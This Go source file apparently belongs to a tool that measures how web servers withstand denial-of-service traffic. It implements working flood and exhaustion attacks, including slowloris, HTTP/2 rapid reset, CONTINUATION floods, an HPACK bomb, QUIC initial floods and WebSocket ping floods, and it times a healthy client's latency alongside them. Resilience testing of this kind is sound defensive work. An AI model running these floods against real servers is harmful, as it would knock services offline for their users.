package main

import (
	"context"
	"crypto/rand"
	"crypto/tls"
	"encoding/hex"
	"io"
	"net"
	"slices"
	"strings"
	"sync"
	"syscall"
	"time"
)

// attack is a traffic pattern meant to cost the server more than the sender.
type attack struct {
	name                 string
	prepare              func(*attacker) (run func(context.Context), err error)
	isLegitimateBaseline bool // sends legitimate requests, as a baseline
}

// attacks lists all traffic patterns. To minimize the sender's cost, data is precomputed and responses are
// discarded without decryption.
var attacks = []attack{
	{name: "tls_garbage", prepare: perConnectionAttack(malformedClientHello)},
	{name: "tls_hello_replayed", prepare: perConnectionAttack(replayHello)},
	{name: "tls_random_names", prepare: randomSNIHandshakes},
	{name: "tls_key_updates", prepare: keyUpdateFlood},
	{name: "tls_renegotiation", prepare: renegotiate},
	{name: "h1_slow_heads", prepare: slowloris("http/1.1", "GET / HTTP/1.1\r\nHost: localhost\r\nX-A: ", "a")},
	{name: "h1_slow_bodies", prepare: slowloris("http/1.1", "POST / HTTP/1.1\r\nHost: localhost\r\nContent-Length: 100000\r\n\r\n", "a")},
	{
		name:                 "h1_requests",
		prepare:              h1Attack(strings.Repeat("GET / HTTP/1.1\r\nHost: localhost\r\n\r\n", 400), true),
		isLegitimateBaseline: true,
	},
	{
		name: "h2_requests",
		prepare: h2Attack(newPerStreamFrameGenerator(func(b []byte, stream uint32) []byte {
			return appendH2Frame(b, 1, flagEndStream|flagEndHeaders, stream, getHeaderBlock)
		})),
		isLegitimateBaseline: true,
	},
	{name: "h1_unread_answers", prepare: h1UnreadResponses},
	{
		name:                 "h1_many_fields",
		prepare:              h1Attack(h1GetRequest(strings.Repeat("A: b\r\n", 120)), true),
		isLegitimateBaseline: true,
	},
	{name: "h1_too_many_fields", prepare: h1Attack(h1GetRequest(strings.Repeat("A: b\r\n", 2000)), true)},
	{
		name:                 "h1_large_head",
		prepare:              h1Attack(h1GetRequest("A: "+strings.Repeat("b", 15<<10)+"\r\n"), true),
		isLegitimateBaseline: true,
	},
	{name: "h1_endless_head", prepare: h1Attack("GET / HTTP/1.1\r\nHost: localhost\r\n"+strings.Repeat("A: b\r\n", 100_000), true)},
	{name: "h1_tiny_chunks", prepare: h1Attack("POST / HTTP/1.1\r\nHost: localhost\r\nTransfer-Encoding: chunked\r\n\r\n"+strings.Repeat("1\r\na\r\n", 20_000)+"0\r\n\r\n", true)},
	{name: "h1_chunk_extensions", prepare: h1Attack("POST / HTTP/1.1\r\nHost: localhost\r\nTransfer-Encoding: chunked\r\n\r\n"+strings.Repeat("1;"+strings.Repeat("x", 1000)+"\r\na\r\n", 300)+"0\r\n\r\n", true)},
	{name: "h1_two_lengths", prepare: h1Attack("POST / HTTP/1.1\r\nHost: localhost\r\nContent-Length: 3\r\nTransfer-Encoding: chunked\r\n\r\n0\r\n\r\n", true)},
	{
		name:                 "h1_cookies",
		prepare:              h1Attack(h1GetRequest(strings.Repeat("Cookie: "+strings.Repeat("a=b; ", 20)+"\r\n", 100)), true),
		isLegitimateBaseline: true,
	},
	{name: "h2_rapid_reset", prepare: h2Attack(rapidResetFlood)},
	{name: "h2_made_you_reset", prepare: h2Attack(serverResetFlood)},
	{name: "h2_continuation", prepare: h2Attack(continuationFlood)},
	{name: "h2_empty_continuation", prepare: h2Attack(emptyContinuationFlood)},
	{name: "h2_hpack_bomb", prepare: h2Attack(hpackBomb)},
	{name: "h2_many_fields", prepare: h2Attack(manyHeadersFlood), isLegitimateBaseline: true},
	{name: "h2_too_many_fields", prepare: h2Attack(tooManyHeadersFlood)},
	{name: "h2_settings", prepare: h2Attack(repeatFrame(4, 0, 0, ""))},
	{name: "h2_window_settings", prepare: h2Attack(windowSettingsFlood)},
	{name: "h2_ping", prepare: h2Attack(repeatFrame(6, 0, 0, "12345678"))},
	{name: "h2_window_updates", prepare: h2Attack(repeatFrame(8, 0, 0, "\x00\x00\x00\x01"))},
	{name: "h2_priority", prepare: h2Attack(priorityFlood)},
	{name: "h2_unknown_frames", prepare: h2Attack(repeatFrame(0xfa, 0, 0, ""))},
	{name: "h2_empty_data", prepare: h2Attack(dataFrameFlood(""))},
	{name: "h2_tiny_data", prepare: h2Attack(dataFrameFlood("a"))},
	{name: "h2_slow_read", prepare: h2Attack(unreadResponsesFlood)},
	{name: "quic_garbage", prepare: quicGarbageFlood},
	{name: "quic_versions", prepare: quicUnknownVersion},
	{name: "quic_initials", prepare: quicInitialPacketFlood},
	{name: "quic_unfinished", prepare: quicUnfinishedHandshakes},
	{name: "h3_rapid_reset", prepare: h3RapidResets},
	{name: "h3_half_heads", prepare: h3PartialHeaders},
	{name: "h3_many_fields", prepare: quicStreamAttack(h3SendAndCancel(h3ManyHeaders)), isLegitimateBaseline: true},
	{name: "h3_too_many_fields", prepare: quicStreamAttack(h3SendAndCancel(h3TooManyHeaders))},
	{name: "h3_empty_data", prepare: quicStreamAttack(h3FrameFlood("\x00\x00"))},
	{name: "h3_unknown_frames", prepare: quicStreamAttack(h3FrameFlood("\x21\x00"))},
	{name: "ws1_pings", prepare: websocketAttack(websocketH1, "", wsPings)},
	{name: "ws2_pings", prepare: websocketAttack(websocketH2, "", wsPings)},
	{name: "ws3_pings", prepare: websocketAttack(websocketH3, "", wsPings)},
	{name: "ws1_fragments", prepare: websocketAttack(websocketH1, wsFirstFragment, wsFragments)},
	{name: "ws2_fragments", prepare: websocketAttack(websocketH2, wsFirstFragment, wsFragments)},
	{name: "ws3_fragments", prepare: websocketAttack(websocketH3, wsFirstFragment, wsFragments)},
}

// countingConn wraps a connection and adds its traffic to the attacker's byte counters.
type countingConn struct {
	net.Conn
	attacker *attacker
}

func (c countingConn) Read(p []byte) (int, error) {
	n, err := c.Conn.Read(p)
	c.attacker.received.Add(int64(n))
	return n, err
}

func (c countingConn) Write(p []byte) (int, error) {
	n, err := c.Conn.Write(p)
	c.attacker.sent.Add(int64(n))
	return n, err
}

// dial opens a TCP connection from the next source address.
func (a *attacker) dial(ctx context.Context) (net.Conn, error) {
	from := sourceIP(a.connsOrPackets.Add(1))
	d := net.Dialer{LocalAddr: &net.TCPAddr{IP: from}}
	if a.smallReceiveBuffer {
		d.Control = func(_, _ string, c syscall.RawConn) error {
			return c.Control(func(fd uintptr) { _ = syscall.SetsockoptInt(int(fd), syscall.SOL_SOCKET, syscall.SO_RCVBUF, 2048) })
		}
	}
	c, err := d.DialContext(ctx, "tcp", a.addr)
	if err != nil {
		time.Sleep(time.Millisecond)
		return nil, err
	}
	return countingConn{c, a}, nil
}

func lowCostTLSConfig(protocol string) *tls.Config {
	return &tls.Config{
		ServerName:         host,
		InsecureSkipVerify: true,
		CurvePreferences:   []tls.CurveID{tls.X25519},
		NextProtos:         []string{protocol},
	}
}

// dialTLS connects and completes the TLS handshake. If read is true, further data from the server is read and
// discarded.
func (a *attacker) dialTLS(ctx context.Context, protocol string, read bool) (*tls.Conn, error) {
	raw, err := a.dial(ctx)
	if err != nil {
		return nil, err
	}
	_ = raw.SetDeadline(time.Now().Add(2 * attackDuration)) // never fails
	c := tls.Client(raw, lowCostTLSConfig(protocol))
	if err := c.HandshakeContext(ctx); err != nil {
		raw.Close()
		return nil, err
	}
	if read {
		go func() {
			_, _ = io.Copy(io.Discard, raw)
			raw.Close()
		}()
	}
	return c, nil
}

// perConnectionAttack repeats an attack, using a new connection each time.
func perConnectionAttack(prepare func(*attacker) (once func(net.Conn), err error)) func(*attacker) (func(context.Context), error) {
	return func(a *attacker) (func(context.Context), error) {
		once, err := prepare(a)
		if err != nil {
			return nil, err
		}
		return func(ctx context.Context) {
			for ctx.Err() == nil {
				c, err := a.dial(ctx)
				if err != nil {
					continue
				}
				_ = c.SetDeadline(time.Now().Add(attackDuration)) // never fails
				once(c)
				c.Close()
			}
		}, nil
	}
}

func malformedClientHello(*attacker) (func(net.Conn), error) {
	b := make([]byte, 4<<10)
	_, _ = rand.Read(b) // never fails
	copy(b, "\x16\x03\x01\x0f\xf0\x01\x00\x0f\xec\x03\x03")
	return func(c net.Conn) {
		_, _ = c.Write(b)
		_, _ = c.Read(make([]byte, 1<<10))
	}, nil
}

// replayHello replays a ClientHello, so that only the server does handshake work.
func replayHello(*attacker) (func(net.Conn), error) {
	hello, err := clientHello()
	return func(c net.Conn) {
		_, _ = c.Write(hello)
		_, _ = c.Read(make([]byte, 4<<10))
	}, err
}

func clientHello() ([]byte, error) {
	ours, theirs := net.Pipe()
	defer ours.Close()
	defer theirs.Close()
	go func() { _ = tls.Client(theirs, lowCostTLSConfig("h2")).Handshake() }()
	b := make([]byte, 8<<10)
	n, err := ours.Read(b)
	return b[:n], err
}

// randomSNIHandshakes starts handshakes with unknown SNI names.
func randomSNIHandshakes(a *attacker) (func(context.Context), error) {
	hello, err := clientHello()
	if err != nil {
		return nil, err
	}
	at := strings.Index(string(hello), host)
	run, err := perConnectionAttack(func(*attacker) (func(net.Conn), error) {
		return func(c net.Conn) {
			var name [len(host)]byte
			_, _ = rand.Read(name[:]) // never fails
			copy(hello[at:at+len(host)], hex.EncodeToString(name[:]))
			_, _ = c.Write(hello)
			_, _ = c.Read(make([]byte, 4<<10))
		}, nil
	})(a)
	return run, err
}

// slowloris opens connections, begins a request on each, and sends the next byte once a second.
func slowloris(protocol, begin, more string) func(*attacker) (func(context.Context), error) {
	return func(a *attacker) (func(context.Context), error) {
		return func(ctx context.Context) {
			var wg sync.WaitGroup
			defer wg.Wait()
			for range 1000 {
				c, err := a.dialTLS(ctx, protocol, false)
				if err != nil {
					continue
				}
				wg.Go(func() {
					defer c.Close()
					_, err := io.WriteString(c, begin)
					for err == nil {
						select {
						case <-ctx.Done():
							return
						case <-time.After(time.Second):
							_, err = io.WriteString(c, more)
						}
					}
				})
			}
			<-ctx.Done()
		}, nil
	}
}

func h1GetRequest(fields string) string {
	return "GET / HTTP/1.1\r\nHost: localhost\r\n" + fields + "\r\n"
}

// h1Attack sends text repeatedly over HTTP/1 until the connection closes.
func h1Attack(text string, read bool) func(*attacker) (func(context.Context), error) {
	return repeatOverTLS("http/1.1", read, func() func() []byte { b := []byte(text); return func() []byte { return b } })
}

// h1UnreadResponses sends requests on as many connections as allowed and never reads the responses.
func h1UnreadResponses(a *attacker) (func(context.Context), error) {
	a.smallReceiveBuffer = true
	text := strings.Repeat("GET / HTTP/1.1\r\nHost: localhost\r\n\r\n", 400)
	return func(ctx context.Context) {
		var wg sync.WaitGroup
		defer wg.Wait()
		for range 500 {
			c, err := a.dialTLS(ctx, "http/1.1", false)
			if err != nil {
				continue
			}
			wg.Go(func() {
				defer context.AfterFunc(ctx, func() { c.NetConn().Close() })()
				for err == nil {
					_, err = io.WriteString(c, text)
				}
			})
		}
	}, nil
}

// repeatOverTLS sends the generator's output and reconnects whenever the connection closes.
func repeatOverTLS(protocol string, read bool, begin func() (next func() []byte)) func(*attacker) (func(context.Context), error) {
	return func(a *attacker) (func(context.Context), error) {
		return func(ctx context.Context) {
			for ctx.Err() == nil {
				c, err := a.dialTLS(ctx, protocol, read)
				if err != nil {
					continue
				}
				stop := context.AfterFunc(ctx, func() { c.NetConn().Close() })
				for next := begin(); err == nil; {
					_, err = c.Write(next())
				}
				stop()
				c.NetConn().Close()
			}
		}, nil
	}
}

// runHealthyClient sends ordinary requests until ctx is done, reconnecting occasionally. It returns the sorted
// latencies and the number of requests that did not get a 200.
func runHealthyClient(ctx context.Context, addr string, each func()) (took []time.Duration, failed int) {
	tr := newSingleConnClient("h2", addr)
	defer func() { tr.close() }()
	for n := 1; ctx.Err() == nil; n++ {
		if n%25 == 0 {
			tr.close()
			tr = newSingleConnClient("h2", addr)
		}
		began := time.Now()
		if err := tr.get(); err != nil {
			failed++
		}
		took = append(took, time.Since(began))
		each()
		time.Sleep(max(0, healthyClientRequestInterval-time.Since(began)))
	}
	slices.Sort(took)
	return took, failed
}
